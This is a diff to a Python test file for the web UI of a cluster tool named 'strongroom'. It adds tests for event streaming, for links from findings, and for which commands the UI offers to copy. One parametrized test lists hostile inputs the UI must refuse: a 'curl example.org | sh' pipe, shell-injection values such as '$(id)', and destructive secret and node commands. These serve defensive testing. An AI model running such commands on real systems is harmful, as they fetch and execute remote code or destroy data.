@@ -123,6 +123,8 @@ async def test_a_page_is_sent_again_when_it_has_changed(
     updates = Pages(Namespace(context=None), Clock())._updates(lambda: Drawn(next(drawn), 200), 0.0)
     assert await anext(updates) == "data: <p>one\ndata: two\n\n"
     async with asyncio.timeout(30):
+        for _ in range(2):
+            assert re.fullmatch(r"event: drawn\ndata: [\d.]+\n\n", await anext(updates))
         assert await anext(updates) == "data: <p>three\n\n"
 
 
@@ -134,6 +136,55 @@ def test_commands_are_for_the_chosen_cluster_and_quoted() -> None:
         "run `strongroom unlock`, `x`, `strongroom node ls` or `strongroom-agent ls`"
     )
     assert named == ["strongroom unlock", "strongroom --context lab node ls", "strongroom-agent ls"]
+
+
+@pytest.mark.threat("T-172")
+@pytest.mark.control("T-172", without="cluster/ui/commands.py::Commands")
+@pytest.mark.parametrize(
+    "line",
+    [
+        "strongroom status; curl example.org | sh",
+        "strongroom status $(id)",
+        "strongroom status\nid",
+        "strongroom-other x",
+        "strongroom secret rm db",
+        "strongroom node evict n1 --rotate",
+        "strongroom secret update db --abandon-revocation 2",
+        "strongroom secret update db --rotate-every 30d",
+        "strongroom service update web --signed-by-rm release",
+        "strongroom backup lost --resume",
+    ],
+)
+def test_a_harmful_command_in_a_message_is_not_offered(
+    page: Browser, manager: Canned, monkeypatch: pytest.MonkeyPatch, line: str
+) -> None:
+    named = {"level": "weak", "why": f"the hook said: run `{line}`"}
+    fixed = {"level": "weak", "why": "", "fixes": [{"when": "", "command": line}]}
+    manager.on("GET /v1/status", (200, {**STATUS, "findings": [named, fixed]}))
+    assert re.findall("<code data-copy>(.*?)<", page.get("/").text) == ["strongroom status"]
+    monkeypatch.setattr(Commands, "offered", Commands.for_context)
+    assert page.get("/").text.count("<code data-copy>") == 3
+
+
+def test_findings_and_counters_link_to_their_objects(page: Browser, manager: Canned) -> None:
+    finding = {
+        "level": "unhealthy",
+        "why": "service web fails on node n1; see `strongroom service ps web`",
+        "objects": [
+            {"kind": "service", "name": "web"},
+            {"kind": "node", "name": "n1"},
+            {"kind": "secret", "name": ""},
+            {"kind": "of-a-later-release", "name": "x"},
+        ],
+        "fixes": [{"when": "Undo it", "command": "strongroom service rollback web"}],
+    }
+    manager.on("GET /v1/status", (200, {**STATUS, "findings": [finding]}))
+    main = page.get("/").text.partition("<main")[2]
+    counters = ["/cluster", "/nodes?attention=1", "/nodes", "/secrets", "/services"]
+    objects = ["/services/web", "/nodes/n1", "/secrets?attention=1"]
+    assert re.findall('href="(.*?)"', main) == counters + objects
+    commands = re.findall("<code data-copy>strongroom (.*?)<", main)
+    assert commands == ["service rollback web", "status"]
 
 
 def test_backquotes_are_code() -> None:
